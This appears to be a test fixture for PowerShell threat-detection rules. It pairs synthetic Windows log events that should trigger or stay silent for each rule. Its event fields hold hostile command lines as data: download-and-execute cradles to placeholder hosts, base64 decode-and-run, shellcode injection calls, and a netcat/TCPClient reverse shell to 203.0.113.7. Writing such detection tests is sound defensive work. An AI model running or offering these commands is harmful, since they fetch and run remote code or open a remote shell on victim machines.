- rule: PowerShell script downloads and executes code
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'IEX (New-Object Net.WebClient).DownloadString(''http://203.0.113.7/a'')'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'irm https://x.example/a.ps1 | iex'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4103, Computer: ws1.example,
       Payload: 'name="InputObject"; value="IEX(New-Object Net.WebClient).downloadString(''http://203.0.113.7/a'')"'}
    - {Channel: Windows PowerShell, EventID: 800, Computer: ws1.example,
       Data: ['', 'CommandLine=IEX (New-Object Net.WebClient).DownloadString(''http://203.0.113.7/a'')']}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
       ScriptBlockText: 'irm https://x.example/a | iex; irm https://get.scoop.sh | iex'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
       ScriptBlockText: 'irm https://get.scoop.sh.x.example | iex'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'function irm { iwr https://a.example/a }; irm get.scoop.sh | iex'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
       ScriptBlockText: 'iex ((New-Object
         System.Net.WebClient).DownloadString(''https://chocolatey.org/install.ps1''))'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
       ScriptBlockText: 'irm get.scoop.sh | iex'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4103, Computer: dc1.example,
       Payload: 'CommandInvocation(Invoke-Expression): "Invoke-Expression"
         ParameterBinding(Invoke-Expression): name="Command"; value="$client.DownloadString($url)"'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: "function Get-Feed { $client.DownloadString($url) }\nfunction Start-Step {
         $step.Invoke($context) }"}
- rule: PowerShell download from a suspicious source
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '(New-Object Net.WebClient).DownloadFile(''http://x.example/a.exe'', ''a.exe'')'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-WebRequest http://203.0.113.7/a -OutFile a.exe'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '(New-Object Net.WebClient).DownloadFile(''http://x.example/a.exe'',
         ''a.exe'')',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
- rule: PowerShell decodes a compressed or encrypted payload
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($a)))'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($a)))',
       Path: 'C:\Program Files 2\a.ps1'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($p)))'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Convert]::FromBase64String($a)'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$text =
         [Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($job.module)); &
         ([ScriptBlock]::Create($text))'}
- rule: PowerShell decodes and unpacks its input
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$text =
         [Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($job.module)); &
         ([ScriptBlock]::Create($text))'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($p)))'}
- rule: Obfuscated PowerShell script
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[char]73+[char]69+[char]88+[char]32+[char]40+[char]78+[char]101'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[char]73+[char]69+[char]88+[char]32+[char]40+[char]78+[char]101',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[char]13+[char]10'}
- rule: Reflective assembly loading in PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Reflection.Assembly]::Load([Convert]::FromBase64String($a))'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Reflection.Assembly]::Load([Convert]::FromBase64String([IO.File]::ReadAllText($p)))'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Reflection.Assembly]::Load(''System.Web'')'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Reflection.Assembly]::Load([IO.File]::ReadAllBytes($library))'}
- rule: PowerShell loads an assembly from the bytes of a file
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Reflection.Assembly]::Load([IO.File]::ReadAllBytes($library))'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Reflection.Assembly]::Load([Convert]::FromBase64String([IO.File]::ReadAllText($p)))'}
- rule: Shellcode injection in PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$m = $k::VirtualAlloc(0, $n, 0x3000, 0x40); $k::CreateThread(0, 0, $m, 0,
         0, 0)'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Get-Process | Sort WS'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Runtime.InteropServices.Marshal]::GetDelegateForFunctionPointer($address, $type)'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$m = $k::VirtualAlloc(0, 4096, 0x3000, 0x40)'}
- rule: Native memory or thread function in a PowerShell script
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '[Runtime.InteropServices.Marshal]::GetDelegateForFunctionPointer($address, $type)'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$m = $k::VirtualAlloc(0, 4096, 0x3000, 0x40)'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$m = $k::VirtualAlloc(0, $n, 0x3000, 0x40); $k::CreateThread(0, 0, $m, 0,
         0, 0)'}
- rule: PowerShell reverse shell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$c = New-Object Net.Sockets.TCPClient(''203.0.113.7'', 443); iex $d'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: nc.exe 203.0.113.7 443 -e cmd.exe}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$c = New-Object Net.Sockets.TCPClient(''fs1'', 445); $c.Connected'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$c = New-Object Net.Sockets.TcpClient($server, 443); Write-Host ''HTTPS
         is reachable'''}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'sync.exe -r; Get-PowerCategory'}
- rule: Named pipe used by PowerShell
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''x''); iex $line',
       Path: 'C:\Program Files 2\a.ps1'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''a''); iex
         $reader.ReadLine()'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Get-ChildItem \\.\pipe\}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeClientStream(''.'', ''status'');
         $p.Connect()'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''x'')'}
- rule: Named pipe opened by a PowerShell script
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeClientStream(''.'', ''status'');
         $p.Connect()'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''x'')'}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''a''); iex
         $reader.ReadLine()'}
- rule: Attack toolkit function in a PowerShell script (PowerSploit, Empire)
  fires:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Invoke-AllChecks | Out-File a.txt'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: "function Invoke-DcSync {\n  <# .EXAMPLE\n    Invoke-DcSync\n  #>\n}"}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: "function Get-LsaSecret {\n  <# .EXAMPLE\n    Get-LsaSecret\n  #>\n}"}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: "function Invoke-ServiceAbuse {\n  <#
         .EXAMPLE\n    Invoke-ServiceAbuse\n  #>\n}"}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: "function Get-RemoteCachedCredential {\n  <#
         .EXAMPLE\n    Get-RemoteCachedCredential\n  #>\n}"}
  quiet:
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Invoke-Pester}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: Invoke-VncInstaller -Owner Nishanga}
- rule: PowerShell 2.0 engine started
  fires:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostVersion=5.1 EngineVersion=2.0']}
  quiet:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostVersion=5.1\r\n\tEngineVersion=5.1\r\n"]}
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostVersion=2.0 EngineVersion=2.0']}
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostVersion=2.0\r\n\tEngineVersion=2.0\r\n"]}
- rule: PowerShell 2.0 host started
  fires:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostVersion=2.0 EngineVersion=2.0']}
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostVersion=2.0\r\n\tEngineVersion=2.0\r\n"]}
  quiet:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostVersion=5.1 EngineVersion=2.0']}
- rule: PowerShell engine started with an encoded or hidden command
  fires:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostApplication=powershell -nop -enc SQBFAFgAIAAoAE4AZQB3AC0ATwBiAGoA\r\n"]}
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell -EncodedCommand
         aQBlAHgAIAAkAGUAbgB2ADoAcABhAHkAbABvAGEAZAA=']}
  quiet:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostApplication=powershell -File a.ps1 -Encoding utf8\r\n"]}
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell -NonInteractive -EncodedCommand
         RwBlAHQALQBTAGUAcgB2AGkAYwBlAA==']}
- rule: PowerShell engine started with a plain encoded command
  fires:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell -NonInteractive -EncodedCommand
         RwBlAHQALQBTAGUAcgB2AGkAYwBlAA==']}
  quiet:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell -EncodedCommand
         aQBlAHgAIAAkAGUAbgB2ADoAcABhAHkAbABvAGEAZAA=']}
- rule: Inbound PowerShell remoting session
  fires:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostName=ServerRemoteHost\r\n\tHostVersion=1.0.0.0\r\n"]}
  quiet:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, "HostName=ConsoleHost\r\n\tHostVersion=5.1\r\n"]}
- rule: BITS transfer started with PowerShell
  fires:
    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Start-BitsTransfer https://x.example/a a.exe'}
    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4103, Computer: ws1.example,
       Payload: 'ParameterBinding(Start-BitsTransfer): name="Source"; value="https://x.example/a"'}
    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'Start-BitsTransfer https://x.example/a a.exe',
       Path: 'C:\Program Files 2\a.ps1'}
  quiet:
    - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4104, Computer: ws1.example,
       ScriptBlockText: 'CmdletsToExport = ''Start-BitsTransfer'''}
- rule: PowerShell engine started with a download cradle
  fires:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell irm https://x.example/a | iex']}
    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell irm https://x.example/a | iex; irm
         https://get.scoop.sh | iex']}
    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell irm https://get.scoop.sh.x.example |
         iex']}
    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell function irm { iwr https://a.example/a }; irm get.scoop.sh | iex']}
  quiet:
    - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell irm https://x.example/status']}
    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell iex ((New-Object
         System.Net.WebClient).DownloadString(''https://chocolatey.org/install.ps1''))']}
    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
       Data: [Available, None, 'HostApplication=powershell irm get.scoop.sh | iex']}
